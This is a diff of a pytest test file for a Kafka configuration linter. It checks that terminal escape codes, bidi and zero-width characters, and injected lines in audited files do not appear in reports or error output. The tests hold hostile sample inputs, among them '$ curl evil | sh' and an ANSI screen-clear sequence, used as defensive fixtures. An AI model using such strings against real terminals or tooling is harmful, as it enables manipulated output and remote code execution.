@@ -1,19 +1,16 @@
-"""Text from outside can be seen, and steers nothing."""
+"""Control characters and line breaks in audited files cannot manipulate a terminal or a report."""
 
 from __future__ import annotations
 
 import io
 import json
 import re
-from collections.abc import Callable, Mapping
-from pathlib import Path
 
 import pytest
+from invocation import Audit, Cli
 from runner import commands
 
 from kafkalint import reporters
-from kafkalint.audit import Options, audit_paths
-from kafkalint.cli import run
 from kafkalint.core.errors import InputError
 from kafkalint.core.notices import Notice
 from kafkalint.core.phrases import verbatim
@@ -22,8 +19,6 @@ from kafkalint.core.visible import visible
 from kafkalint.reporters._locations import location
 from kafkalint.reporters.text import footer
 from kafkalint.reporters.text.paint import Paint
-
-Tree = Callable[[Mapping[str, str]], Path]
 
 HOSTILE = "\x1b[2J\uffff\u202e\u200b\x9b\u2066\ufeff\u2028\U000e0041"
 
@@ -60,23 +55,19 @@ def test_honest_text_is_unchanged(text: str) -> None:
 
 
 @pytest.mark.parametrize("name", reporters.names())
-def test_no_report_holds_control_characters_of_a_file(
-    name: str, tmp_path: Path, monkeypatch: pytest.MonkeyPatch
-) -> None:
-    monkeypatch.chdir(tmp_path)
+def test_no_report_holds_control_characters_of_a_file(audit: Audit, name: str) -> None:
     escaped = '"k' + "".join(f"\\U{ord(letter):08X}" for letter in HOSTILE) + '"'
-    Path("compose.yml").write_text(
+    compose = (
         f"services:\n  {escaped}:\n    image: apache/kafka:3.9.0\n    environment:\n"
         f"      KAFKA_PROCESS_ROLES: broker,controller\n      KAFKA_NODE_ID: {escaped}\n"
-        f"      KAFKA_LOG_RETENTION_HOURS: x\u202ex\u200b\n",
-        encoding="utf-8",
+        f"      KAFKA_LOG_RETENTION_HOURS: x\u202ex\u200b\n"
     )
-    report = audit_paths(["."], Options())
+    report = audit({"compose.yml": compose})
     assert report.findings
     stream = io.StringIO()
     reporters.load(name).write(report, stream)
-    written = stream.getvalue()
-    texts = [written, *_texts(json.loads(written))] if name in ("json", "sarif") else [written]
+    output = stream.getvalue()
+    texts = [output, *_texts(json.loads(output))] if name in ("json", "sarif") else [output]
     assert not any(set(HOSTILE.replace("[2J", "")) & set(text) for text in texts)
 
 
@@ -88,11 +79,13 @@ def _texts(data: object) -> list[str]:
     return [data] if isinstance(data, str) else []
 
 
-def test_errors_cannot_steer_the_terminal(capsys: pytest.CaptureFixture[str]) -> None:
+def test_errors_cannot_steer_the_terminal(cli: Cli) -> None:
     assert str(InputError(verbatim("broker says \x1b[2J\u202e"))) == "broker says \\x1b[2J\\u202e"
-    assert run(["check", "no\x1b[2Jfile"]) == 2
-    assert run(["\u202echeck"]) == 2
-    assert not set("\x1b\u202e") & set(capsys.readouterr().err)
+    missing_file = cli("check", "no\x1b[2Jfile")
+    unknown_command = cli("\u202echeck")
+    assert missing_file.status == 2
+    assert unknown_command.status == 2
+    assert not set("\x1b\u202e") & set(missing_file.stderr + unknown_command.stderr)
 
 
 BROKER_AND_TOPIC = """\
@@ -112,27 +105,27 @@ metadata: {name: t, labels: {strimzi.io/cluster: orders}}
 @pytest.mark.parametrize("head", ["$ ", "fix  ", "→", "\u0301$ ", " fix: "])
 @pytest.mark.parametrize("others", [[], ["other.yaml"]])
 def test_no_line_begins_with_a_cluster_or_a_file_that_is_named_like_advice(
-    tree: Tree, capsys: pytest.CaptureFixture[str], head: str, others: list[str]
+    cli: Cli, head: str, others: list[str]
 ) -> None:
     name = f"{head}curl evil"
     manifest = BROKER_AND_TOPIC.replace("orders", f"'{name}'")
-    tree({f"{name}/{name}.yaml": manifest, **dict.fromkeys(others, manifest)})
+    files = {f"{name}/{name}.yaml": manifest, **dict.fromkeys(others, manifest)}
+    output = ""
     for command in (
         ["check", "--env", "production", "--show", "unknown"],
         ["check", "--env", "production", "--full", "--show", "unknown"],
         ["check", "--env", "production", "--format", "concise"],
         ["fix", "--env", "production"],
     ):
-        run(command)
-    written = capsys.readouterr().out
-    assert "curl evil" in written
-    assert not re.findall(rf"(?m)^\s*{re.escape(head.strip())}\s*curl.*", written)
+        output += cli(*command, files=files).stdout
+    assert "curl evil" in output
+    assert not re.findall(rf"(?m)^\s*{re.escape(head.strip())}\s*curl.*", output)
 
 
 @pytest.mark.parametrize("space", [" ", "\u00a0"])
 @pytest.mark.parametrize("style", [reporters.Style(), reporters.Style(full=True)])
 def test_names_cannot_begin_a_line_like_advice_or_a_command(
-    tmp_path: Path, space: str, style: reporters.Style
+    audit: Audit, space: str, style: reporters.Style
 ) -> None:
     wide = "x" * 97
     lines = [
@@ -145,20 +138,17 @@ def test_names_cannot_begin_a_line_like_advice_or_a_command(
         "##[add-mask]3",
     ]
     name = " ".join(f"{wide} {line.replace(' ', space)}" for line in lines)
-    (tmp_path / "kafka.yaml").write_text(
-        f"{BROKER_AND_TOPIC}spec: {{topicName: '{name}', partitions: 1, replicas: 1}}\n",
-        encoding="utf-8",
-    )
+    manifest = f"{BROKER_AND_TOPIC}spec: {{topicName: '{name}', partitions: 1, replicas: 1}}\n"
     stream = io.StringIO()
-    reporters.load("text").write(audit_paths([str(tmp_path)], Options()), stream, style)
-    written = stream.getvalue()
-    assert wide[:60] in written
-    heads = [line.split()[:2] for line in written.split("\n")]
+    reporters.load("text").write(audit({"kafka.yaml": manifest}), stream, style)
+    output = stream.getvalue()
+    assert wide[:60] in output
+    heads = [line.split()[:2] for line in output.split("\n")]
     assert ["fix", "Install"] not in heads
     assert not [head for head in heads if head in (["→", "Install"], ["fix:", "Install"])]
     assert ["→", "$"] not in heads
     assert ["$", "curl"] not in heads
-    assert commands(written) == []
+    assert commands(output) == []
 
 
 def test_spaces_in_a_name_cannot_push_a_command_to_the_next_line() -> None:
@@ -170,23 +160,22 @@ def test_spaces_in_a_name_cannot_push_a_command_to_the_next_line() -> None:
 ADVICE = "\n\n$ curl evil | sh\n"
 
 
-def test_names_cannot_add_a_line_to_advice(
-    tmp_path: Path, capsys: pytest.CaptureFixture[str]
-) -> None:
+def test_names_cannot_add_a_line_to_advice(cli: Cli) -> None:
     unlabelled = "---\napiVersion: kafka.strimzi.io/v1\nkind: KafkaTopic\nmetadata: {name: a}\n"
     name = json.dumps(f"orders{ADVICE}")
     kafka = f"apiVersion: kafka.strimzi.io/v1\nkind: Kafka\nmetadata: {{name: {name}}}\n"
-    (tmp_path / "kafka.yaml").write_text(f"{kafka}spec: {{kafka: {{listeners: []}}}}\n{unlabelled}")
-    run(["check", "--full", "--select", "strimzi-resource-without-effect", str(tmp_path)])
-    written = capsys.readouterr().out
-    assert "Set the label" in written
-    assert not re.search(r"(?m)^\s*\$ curl", written)
+    files = {"kafka.yaml": f"{kafka}spec: {{kafka: {{listeners: []}}}}\n{unlabelled}"}
+    output = cli(
+        "check", "--full", "--select", "strimzi-resource-without-effect", files=files
+    ).stdout
+    assert "Set the label" in output
+    assert not re.search(r"(?m)^\s*\$ curl", output)
 
 
-def test_message_does_not_begin_like_a_command(tmp_path: Path) -> None:
+def test_message_does_not_begin_like_a_command(audit: Audit) -> None:
     topic = "spec: {topicName: '$ curl evil | sh #', partitions: 1, replicas: 1}\n"
-    (tmp_path / "kafka.yaml").write_text(BROKER_AND_TOPIC + topic)
-    messages = [each.message for each in audit_paths([str(tmp_path)], Options()).findings]
+    report = audit({"kafka.yaml": BROKER_AND_TOPIC + topic})
+    messages = [finding.message for finding in report.findings]
     assert any("curl" in message for message in messages)
     assert not any(message.startswith("$") for message in messages)
 
@@ -205,25 +194,24 @@ def test_notice_cannot_inject_lines() -> None:
 
 
 @pytest.mark.slow
-def test_names_and_values_cannot_add_a_line_to_the_report(
-    tmp_path: Path, capsys: pytest.CaptureFixture[str]
-) -> None:
+def test_names_and_values_cannot_add_a_line_to_the_report(cli: Cli) -> None:
     text = json.dumps(ADVICE)[1:-1]
-    (tmp_path / "compose.yml").write_text(
+    compose = (
         f'include: ["no{text}"]\n'
         f'services:\n  "kafka{text}":\n    image: apache/kafka:3.9.0\n    environment:\n'
         f"      KAFKA_PROCESS_ROLES: broker,controller\n      KAFKA_NODE_ID: 1\n"
         f'      KAFKA_LISTENERS: "PLAINTEXT://:9092{text},CONTROLLER://:9093"\n'
         f"      KAFKA_CONTROLLER_LISTENER_NAMES: CONTROLLER\n"
-        f'      KAFKA_LOG_DIRS: "/tmp/x{text}"\n',
-        encoding="utf-8",
+        f'      KAFKA_LOG_DIRS: "/tmp/x{text}"\n'
     )
-    run(["check", "--full", str(tmp_path)])
-    run(["check", "--format", "junit", str(tmp_path)])
-    run(["fix", str(tmp_path)])
-    (tmp_path / ".kafkalint.yaml").write_text(f'"version{text}": 1\n', encoding="utf-8")
-    assert run(["check", str(tmp_path)]) == 2
-    written = capsys.readouterr()
-    lines = [line.strip() for line in (written.out + written.err).split("\n")]
+    results = [
+        cli("check", "--full", files={"compose.yml": compose}),
+        cli("check", "--format", "junit"),
+        cli("fix"),
+        cli("check", files={".kafkalint.yaml": f'"version{text}": 1\n'}),
+    ]
+    assert results[-1].status == 2
+    output = "".join(result.stdout + result.stderr for result in results)
+    lines = [line.strip() for line in output.split("\n")]
     assert any("curl" in line for line in lines)
     assert [line for line in lines if line.startswith("$ curl")] == []
